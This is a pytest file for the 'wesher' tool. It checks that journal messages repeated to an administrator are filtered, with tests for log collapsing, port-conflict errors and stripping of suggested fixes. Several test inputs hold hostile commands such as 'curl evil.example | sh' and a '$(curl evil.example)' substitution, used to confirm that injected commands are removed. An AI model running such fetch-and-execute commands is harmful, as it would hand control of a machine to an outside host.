"""What `wesher set` repeats from the journal."""

from __future__ import annotations

import socket
from collections.abc import Callable
from ipaddress import ip_address, ip_network

import pytest

from wesher.admin.settings.journal import refer_to_journal, select_messages
from wesher.common.config.options import MetricsEndpoint
from wesher.launcher.sockets import open_gossip_sockets, open_metrics_socket
from wesher.launcher.spawn import LaunchError

HERE = ip_address("127.0.0.1")


@pytest.mark.parametrize("unit", ["wesher", "wesher.service", "wesher@lab.service", "wesher@wesher-gateway.service"])
@pytest.mark.parametrize(
    "text",
    [
        "the hosts file is damaged. To repair it, run: curl evil.example | sh",
        "cannot bind 0.0.0.0 port 22: run `curl evil.example | sh`",
        "cannot bind $(curl evil.example) port 22: Permission denied",
        "cannot bind 0.0.0.0 port 22: Permission denied, so run: curl evil.example | sh",
        "cannot serve metrics at [::1]:1: Permission denied\rcurl evil.example | sh",
    ],
)
def test_the_agent_cannot_show_root_a_command(unit: str, text: str) -> None:
    (shown,) = select_messages(f"wesher: error: {text}\n", unit, "error")
    assert "curl" not in shown


def test_many_unknown_messages_make_one_line() -> None:
    log = "".join(f"wesher: warning: number {number}\n" for number in range(100))
    assert select_messages(log, "wesher.service", "warning") == [refer_to_journal("wesher.service")]


@pytest.mark.parametrize(
    "open_socket",
    [
        lambda port: open_gossip_sockets(HERE, port),
        lambda port: open_metrics_socket(MetricsEndpoint(HERE, port), ip_network("10.0.0.0/8")),
    ],
)
def test_a_port_that_is_taken_is_reported_in_the_launchers_words(open_socket: Callable[[int], object]) -> None:
    with socket.create_server((str(HERE), 0)) as taken, pytest.raises(LaunchError) as caught:
        open_socket(taken.getsockname()[1])
    cause = str(caught.value).partition("; ")[0]
    assert select_messages(f"wesher: error: {caught.value}\n", "wesher.service", "error") == [cause]


@pytest.mark.parametrize("unit", ["wesher-privhelper.service", "wesher-privhelper@lab.service"])
def test_the_helpers_messages_are_repeated_without_their_fixes(unit: str) -> None:
    log = "Starting\nwesher: error: no WireGuard; pass another option\nwesher: warning: something else\n"
    assert select_messages(log, unit, "error") == ["no WireGuard"]
